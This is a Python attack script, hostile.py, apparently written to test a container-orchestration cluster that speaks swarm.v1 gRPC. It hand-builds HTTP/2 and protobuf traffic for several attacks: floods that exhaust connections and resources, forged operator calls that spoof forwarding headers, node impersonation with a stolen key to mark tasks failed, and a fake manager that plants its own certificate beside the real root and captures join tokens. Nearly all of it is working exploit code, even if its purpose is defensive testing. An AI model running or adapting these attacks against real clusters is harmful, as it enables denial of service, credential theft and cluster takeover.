"""Attacks a cluster, either anonymously or with a key stolen from a node.

HTTP/2 frames and protobuf messages are encoded by hand, because our own client would refuse to send such traffic.
hostile.sh and timing/floods.sh check the effects.

    hostile.py idle ADDRESS COUNT              opens silent connections, and reopens any that the server closes
    hostile.py unfinished ADDRESS COUNT        starts COUNT certificate requests, and never completes them
    hostile.py forward DIR ADDRESS PATH HEX    poses as a manager that forwards an operator's call; the call is
                                               sent early, in the last packet of the TLS handshake
    hostile.py node DIR ADDRESS PAYLOAD [ARG]  opens a session with the key in DIR, and sends one of PAYLOADS
    hostile.py images DIR ADDRESS...           reports a million image names
    hostile.py impostor ADDRESS ROOT CERT      poses as a manager: sends a joining node the cluster's real root
                                               certificate (ROOT), with its own certificate (CERT) appended

DIR holds a node's key and certificate. PATH is a gRPC method's path, and HEX is the request in hexadecimal.
The modes "idle", "unfinished", "node" and "impostor" run until killed.
"""
import select
import socket
import ssl
import struct
import sys
import time

HEADERS, SETTINGS, WINDOW_UPDATE, DATA = 1, 4, 8, 0  # HTTP/2 frame types
ACK, END_STREAM, END_HEADERS = 1, 1, 4  # HTTP/2 flags
ISSUE_PATH = b"/swarm.v1.Ca/Issue"


def varint(n):
    out = b""
    while n > 127:
        out += bytes([n & 127 | 128])
        n >>= 7
    return out + bytes([n])


def encode_field(number, value):
    """Encodes a protobuf field. An int becomes a varint, an Id becomes a fixed64, and a string is length-prefixed."""
    if isinstance(value, int):
        return varint(number << 3) + varint(value)
    if isinstance(value, Id):
        return varint(number << 3 | 1) + struct.pack("<Q", value.number)
    value = value.encode() if isinstance(value, str) else value
    return varint(number << 3 | 2) + varint(len(value)) + value


class Id:
    """An object's ID, given in base 36."""

    def __init__(self, digits):
        self.number = int(digits, 36)


def encode_frame(kind, flags=0, stream=0, body=b""):
    return struct.pack(">I", len(body))[1:] + bytes([kind, flags]) + struct.pack(">I", stream) + body


def encode_headers(headers):
    """Encodes headers as HPACK literals, without indexing or Huffman coding."""
    return b"".join(b"\x00" + varint(len(k)) + k + varint(len(v)) + v for k, v in headers)


def encode_call_headers(stream, path, extra_headers=()):
    """Returns the HEADERS frame that begins a gRPC call."""
    return encode_frame(HEADERS, END_HEADERS, stream, encode_headers([
        (b":method", b"POST"), (b":scheme", b"https"), (b":path", path), (b":authority", b"x"),
        (b"te", b"trailers"), (b"content-type", b"application/grpc"), *extra_headers]))


def grpc_message(body):
    """Adds gRPC's length prefix."""
    return struct.pack(">BI", 0, len(body)) + body


def parse_address(address):
    host, port = address.rsplit(":", 1)
    return host, int(port)


class Connection:
    """An HTTP/2 client connection over TLS. `first_data` is sent with the last packet of the handshake."""

    def __init__(self, address, identity_dir=None, first_data=b""):
        ctx = ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
        ctx.check_hostname = False
        ctx.verify_mode = ssl.CERT_NONE
        ctx.set_alpn_protocols(["h2"])
        if identity_dir is not None:
            ctx.load_cert_chain(identity_dir + "/cert.pem", identity_dir + "/key.pem")
        self.socket = socket.create_connection(parse_address(address), 5)
        self.incoming, self.outgoing = ssl.MemoryBIO(), ssl.MemoryBIO()
        self.tls = ctx.wrap_bio(self.incoming, self.outgoing)
        self.connection_window, self.stream_window, self.buffer, self.call_ended = 65535, 65535, b"", False
        while True:
            try:
                self.tls.do_handshake()
                break
            except ssl.SSLWantReadError:
                self.flush()
                self.incoming.write(self.socket.recv(65536))
        self.write_tls(b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + encode_frame(SETTINGS) +
                       encode_frame(WINDOW_UPDATE, body=struct.pack(">I", 1 << 30)) + first_data)

    def flush(self):
        if self.outgoing.pending:
            self.socket.sendall(self.outgoing.read())

    def write_tls(self, data):
        self.tls.write(data)
        self.flush()

    def receive(self, timeout):
        """Reads pending data. Returns False when the peer has closed the connection."""
        if not select.select([self.socket], [], [], timeout)[0]:
            return True
        data = self.socket.recv(1 << 20)
        if not data:
            return False
        self.incoming.write(data)
        try:
            while True:
                self.buffer += self.tls.read(1 << 20)
        except ssl.SSLWantReadError:
            pass
        except ssl.SSLError:
            return False
        while len(self.buffer) >= 9 and len(self.buffer) >= 9 + int.from_bytes(self.buffer[:3], "big"):
            frame_size = 9 + int.from_bytes(self.buffer[:3], "big")
            self.on_frame(self.buffer[3], self.buffer[4], int.from_bytes(self.buffer[5:9], "big"),
                          self.buffer[9:frame_size])
            self.buffer = self.buffer[frame_size:]
        return True

    def on_frame(self, kind, flags, stream, body):
        if kind == SETTINGS and not flags & ACK:
            for i in range(0, len(body), 6):
                if int.from_bytes(body[i:i + 2], "big") == 4:  # SETTINGS_INITIAL_WINDOW_SIZE
                    self.stream_window += int.from_bytes(body[i + 2:i + 6], "big") - 65535
            self.write_tls(encode_frame(SETTINGS, ACK))
        elif kind == WINDOW_UPDATE and stream == 0:
            self.connection_window += int.from_bytes(body, "big")
        elif kind == WINDOW_UPDATE:
            self.stream_window += int.from_bytes(body, "big")
        elif kind == HEADERS and flags & END_STREAM:
            self.call_ended = True
        elif kind == DATA and body:  # without window updates, the peer would stall
            self.write_tls(encode_frame(WINDOW_UPDATE, 0, stream, struct.pack(">I", len(body))))

    def send(self, stream, data, is_last=False):
        """Sends as much as the peer accepts. Returns False if the peer stops reading or ends the call."""
        deadline = time.monotonic() + 10
        while data and not self.call_ended:
            n = min(len(data), self.connection_window, self.stream_window, 16384)
            if n > 0:
                self.write_tls(encode_frame(DATA, END_STREAM if is_last and n == len(data) else 0, stream, data[:n]))
                self.connection_window -= n
                self.stream_window -= n
                data = data[n:]
            elif time.monotonic() > deadline or not self.receive(1):
                return False
        return not self.call_ended


def keep_open(connect, count):
    """Keeps a fixed number of connections open."""
    sockets = {}
    announced = False
    while True:
        while len(sockets) < count:
            try:
                sock = connect()
            except (OSError, ssl.SSLError):
                time.sleep(0.01)
                break
            sockets[sock.fileno()] = sock
        if not announced:
            print(len(sockets), "open", flush=True)
            announced = True
        poll = select.poll()
        for fd in sockets:
            poll.register(fd, select.POLLIN | select.POLLHUP)
        for fd, _ in poll.poll(100):
            try:
                is_closed = sockets[fd].recv(65536) == b""
            except OSError:
                is_closed = True
            if is_closed:
                sockets.pop(fd).close()


def open_idle_connections(address, count):
    keep_open(lambda: socket.create_connection(parse_address(address), 5), int(count))


def begin_unfinished_calls(address, count):
    def connect():
        return Connection(address, None, b"".join(encode_call_headers(i, ISSUE_PATH) for i in range(1, 32, 2))).socket

    keep_open(connect, int(count) // 16)  # each connection carries 16 requests


def forward_operator_call(identity_dir, address, path, request_hex):
    forwarded = [(b"swarm-forwarded", b"1"), (b"swarm-role", b"operator"), (b"swarm-caller", b"joe")]
    call = encode_call_headers(1, path.encode(), forwarded) + \
        encode_frame(DATA, END_STREAM, 1, grpc_message(bytes.fromhex(request_hex)))
    c = Connection(address, identity_dir, call)
    deadline = time.monotonic() + 1
    while time.monotonic() < deadline and not c.call_ended and c.receive(0.1):
        pass


def encode_hello(**description):
    """Encodes an AgentMessage (proto/dispatch.proto) with a heartbeat and a "hello" message that describes the node."""
    field_numbers = {"hostname": 1, "version": 5, "address": 8, "peer_port": 16, "format_version": 19}
    description["format_version"] = 0xffff  # managers refuse a release that is too old for the cluster
    encoded_description = b"".join(encode_field(field_numbers[k], v) for k, v in description.items())
    return encode_field(1, encode_field(1, encoded_description) + encode_field(2, 1)) + encode_field(4, 1)


def encode_task_status(task_id, state, text=""):
    """Encodes an AgentMessage with one task's status."""
    return encode_field(2, encode_field(1, Id(task_id)) + encode_field(2, state) + encode_field(3, text))


TASK_FAILED = 704
# Each payload is a list of AgentMessages.
PAYLOADS = {
    "no-payload": lambda: [],
    "huge-status": lambda: [encode_task_status("1", TASK_FAILED, "x" * (16 << 20))],
    "many-statuses": lambda: [b"".join(encode_task_status(str(i * 1000 + k), TASK_FAILED, "x" * 1000)
                                       for k in range(1000))
                              for i in range(1, 40)],
    "empty-statuses": lambda: [b"\x12\x00" * (8 << 20)],
    "huge-hostname": lambda: [encode_hello(hostname="x" * 1040000)],
    "address": lambda address: [encode_hello(hostname="stolen", address=address)],
    "tasks": lambda *tasks: [b"".join(encode_task_status(t, TASK_FAILED, "gone") for t in tasks)] * 50,
}


def pose_as_node(identity_dir, address, payload, *args):
    c = Connection(address, identity_dir, encode_call_headers(1, b"/swarm.v1.Dispatch/Session"))
    c.send(1, grpc_message(encode_hello(hostname="stolen")))
    print("attached", flush=True)
    for m in PAYLOADS[payload](*args):
        if not c.send(1, grpc_message(m)):
            break
    print("sent", flush=True)
    if payload == "huge-hostname":
        time.sleep(3600)
    while c.receive(0.5):
        c.send(1, grpc_message(encode_field(4, 1)))  # a heartbeat


def report_many_images(identity_dir, *addresses):
    report = b"".join(
        encode_field(3, encode_field(1, "sha256:%016x%s" % (i + 1, "a" * 48)) +
                     b"".join(encode_field(3, "x%d:%d" % (i, k)) for k in range(200))) for i in range(5000))
    for address in addresses:
        c = Connection(address, identity_dir, encode_call_headers(1, b"/swarm.v1.Images/Report"))
        if c.send(1, grpc_message(report), is_last=True):
            c.receive(1)


def pose_as_manager(address, root_path, cert_path):
    """Answers a joining node's request for the root certificate, and prints any join token that the node sends."""
    ctx = ssl.SSLContext(ssl.PROTOCOL_TLS_SERVER)
    ctx.load_cert_chain(cert_path)
    ctx.set_alpn_protocols(["h2"])
    with open(root_path, "rb") as root_file, open(cert_path, "rb") as cert_file:
        roots = root_file.read() + cert_file.read()
    server = socket.create_server(parse_address(address))
    print("listening", flush=True)
    while True:
        try:
            c = ctx.wrap_socket(server.accept()[0], server_side=True)
            c.settimeout(1)
            c.sendall(encode_frame(SETTINGS))
            received = b""
            while part := c.recv(65536):
                received += part
                if b"SWMTKN" in received:
                    print("received the token:", received[received.index(b"SWMTKN"):][:85].decode(), flush=True)
                elif len(received) > 150:  # enough for a whole request
                    headers = encode_headers([(b":status", b"200"), (b"content-type", b"application/grpc")])
                    c.sendall(encode_frame(HEADERS, END_HEADERS, 1, headers) +
                              encode_frame(DATA, 0, 1, grpc_message(encode_field(1, roots))) +
                              encode_frame(HEADERS, END_HEADERS | END_STREAM, 1,
                                           encode_headers([(b"grpc-status", b"0")])))
                    received = b""
        except (OSError, ssl.SSLError):
            continue


if __name__ == "__main__":
    {"idle": open_idle_connections, "unfinished": begin_unfinished_calls, "forward": forward_operator_call,
     "node": pose_as_node, "images": report_many_images, "impostor": pose_as_manager}[sys.argv[1]](*sys.argv[2:])
